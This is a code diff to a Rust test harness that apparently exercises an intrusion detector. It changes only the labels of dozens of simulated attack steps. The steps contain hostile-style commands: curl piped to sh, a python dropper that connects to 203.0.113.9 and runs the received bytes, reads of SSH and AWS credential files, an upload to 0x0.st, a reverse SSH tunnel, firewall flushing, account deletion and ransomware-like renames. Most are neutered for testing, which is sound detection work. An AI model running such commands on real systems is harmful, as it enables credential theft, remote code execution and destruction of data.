@@ -3,7 +3,7 @@
 
 use crate::harness::workloads::attack_steps::{AttackStep, step};
 
-const DOWNLOAD: &str = "Downloaded file run";
+const DOWNLOAD: &str = "Downloaded file executed";
 const PIPED: &str = "Download piped into a shell";
 
 /// A step that defines two shell functions. `isolated SCRIPT` runs a script in a network namespace
@@ -39,17 +39,17 @@ pub(super) const STEPS: &[AttackStep] = &[
     ),
     step(
         "download-elsewhere",
-        "Downloaded script run",
+        "Downloaded script executed",
         "in_image 'echo : > /s; fetch /s /srv/i.sh; sh /srv/i.sh'",
     ),
     step(
         "redirected",
-        "Redirected download run",
+        "Redirected download executed",
         "sh -c 'curl -s file:///usr/bin/true > r1; chmod 755 r1; ./r1'",
     ),
     step(
         "redirected-script",
-        "Redirected download run as a script",
+        "Redirected download executed as a script",
         "echo : > s; curl -s file://$T/s > r2; sh r2",
     ),
     step("pipe", PIPED, "curl -s file://$T/s | sh"),
@@ -60,7 +60,7 @@ pub(super) const STEPS: &[AttackStep] = &[
     ),
     step(
         "substitution",
-        "Download run through a substitution",
+        "Download executed via process substitution",
         "bash -c 'sh <(curl -s file://$T/s); true'",
     ),
     step(
@@ -70,18 +70,18 @@ pub(super) const STEPS: &[AttackStep] = &[
     ),
     step(
         "decoded-file",
-        "Decoded file run",
+        "Decoded file executed",
         "base64 /usr/bin/true | base64 -d > decoded; chmod 755 decoded; ./decoded",
     ),
     step(
         "dropper",
-        "Script run after a download by an interpreter",
+        "Script dropped and executed by an interpreter",
         r#"way remote "python3 -c \"import os, socket; c = socket.create_connection(('203.0.113.9', 4711))
 open('dropped', 'wb').write(c.recv(99)); os.system('sh dropped')\"""#,
     ),
     step(
         "stealer",
-        "Several kinds of credentials read",
+        "Multiple credential stores read",
         "mkdir -p eve/.ssh eve/.aws; touch eve/.ssh/id_rsa eve/.aws/credentials\n\
          python3 -c \"open('eve/.ssh/id_rsa'); open('eve/.aws/credentials')\"",
     ),
@@ -92,17 +92,17 @@ open('dropped', 'wb').write(c.recv(99)); os.system('sh dropped')\"""#,
     ),
     step(
         "stuffing",
-        "Logins tried with many passwords",
+        "Outbound SSH password guessing",
         "for word in a b c d e; do named true sshpass -p $word ssh example.invalid; done",
     ),
     step(
         "encrypted",
-        "Many files encrypted",
+        "Mass file encryption",
         "for i in $(seq 20); do openssl enc -aes256 -pbkdf2 -iter 1 -k x -in /dev/null -out e$i; done",
     ),
     step(
         "shell-after-connection",
-        "Shell after a connection",
+        "Shell started after an outbound connection",
         r#"isolated "python3 -c \"import socket, subprocess; s = socket.create_server(('10.9.0.1', 80))
 socket.create_connection(('10.9.0.1', 80)); subprocess.run(['env', 'sh'], input=b'')\"""#,
     ),
@@ -113,7 +113,7 @@ socket.create_connection(('10.9.0.1', 80)); subprocess.run(['env', 'sh'], input=
     ),
     step(
         "hosts",
-        "Scan for hosts",
+        "Port sweep",
         "isolated 'for h in {1..100}; do (: < /dev/tcp/10.9.0.$h/22); done 2> /dev/null'",
     ),
     step(
@@ -124,37 +124,37 @@ socket.create_connection(('10.9.0.1', 80))\"""#,
     ),
     step(
         "discovery",
-        "Several discovery commands",
+        "Multiple discovery commands",
         "setpriv --reuid www-data --clear-groups sh -c 'id; whoami; uname -a; ps; ip link' > /dev/null",
     ),
     step(
         "passwords",
-        "Passwords guessed",
+        "Local password guessing",
         "in_image 'touch /var/log/btmp; for i in {1..10}; do echo x | setpriv --reuid nobody --clear-groups su daemon & done; wait' 2> /dev/null",
     ),
     step(
         "ransom",
-        "Many files given a new suffix",
+        "Mass file extension change",
         "mkdir r; touch r/{1..200}.txt; python3 -c \"import glob, os; [os.rename(f, f + '.enc') for f in glob.glob('r/*')]\"",
     ),
     step(
         "transient",
-        "Program written, run and deleted",
+        "Program dropped, executed and deleted",
         "in_image 'cat /usr/bin/true > /tmp/tiercel-dropped; chmod 755 /tmp/tiercel-dropped; /tmp/tiercel-dropped; rm /tmp/tiercel-dropped'",
     ),
     step(
         "services",
-        "Several services stopped",
+        "Multiple services stopped",
         "for s in a b c d e; do named true systemctl stop $s; done",
     ),
     step(
         "accounts",
-        "Several accounts removed or locked",
+        "Multiple accounts deleted or locked",
         "in_image 'for u in games news uucp; do userdel $u; done'",
     ),
     step(
         "install",
-        "Install script of a package uses the network",
+        "Network tool run by a package install script",
         "named bash npm -c '(sh -c \"curl -s file:///dev/null; :\"; :); :' install",
     ),
     step(
@@ -169,17 +169,17 @@ socket.create_connection(('10.9.0.1', 80))\"""#,
     ),
     step(
         "paste",
-        "Anonymous web service used for a transfer",
+        "Data transfer via an anonymous web service",
         "named true curl -T /etc/hostname https://0x0.st",
     ),
     step(
         "keyboard",
-        "Keyboard, screen or microphone read by unexpected program",
+        "Keyboard, screen or microphone accessed by unexpected program",
         "private 'mount -t tmpfs none /dev; mkdir /dev/input; mknod /dev/input/event0 c 1 3; cat /dev/input/event0'",
     ),
     step(
         "hook",
-        "Hook of a package manager changed",
+        "Package manager hook changed",
         "in_image 'put rename /etc/apt/apt.conf.d/99x'",
     ),
     step(
@@ -199,7 +199,7 @@ socket.create_connection(('10.9.0.1', 80))\"""#,
     ),
     step(
         "writable",
-        "Protection of a system file changed",
+        "System file permissions or attributes changed",
         "in_image 'chmod o+w /etc/hostname'",
     ),
     step(
@@ -215,17 +215,17 @@ socket.create_connection(('10.9.0.1', 80))\"""#,
     step("firewall", "Firewall disabled", "named true iptables -F"),
     step(
         "time",
-        "Time of a file forged",
+        "File timestamp forged",
         "in_image 'touch -r /etc/passwd /usr/bin/true'",
     ),
     step(
         "time-by-call",
-        "Time of a file forged",
+        "File timestamp forged",
         r#"in_image 'perl -e "utime 1, 1, q(/usr/bin/true)"'"#,
     ),
     step(
         "ssh",
-        "SSH connection of a service account",
+        "SSH connection from a service account",
         r#"isolated "python3 -c \"import os, socket; s = socket.create_server(('10.9.0.1', 22)); os.seteuid(33)
 socket.create_connection(('10.9.0.1', 22))\"""#,
     ),
@@ -237,7 +237,7 @@ socket.create_connection(('10.9.0.1', 22))\"""#,
     ),
     step(
         "tunnel",
-        "Tunnel into the network opened",
+        "Network tunnel opened",
         "named true ssh -fNR 2222:localhost:22 example.invalid",
     ),
 ];
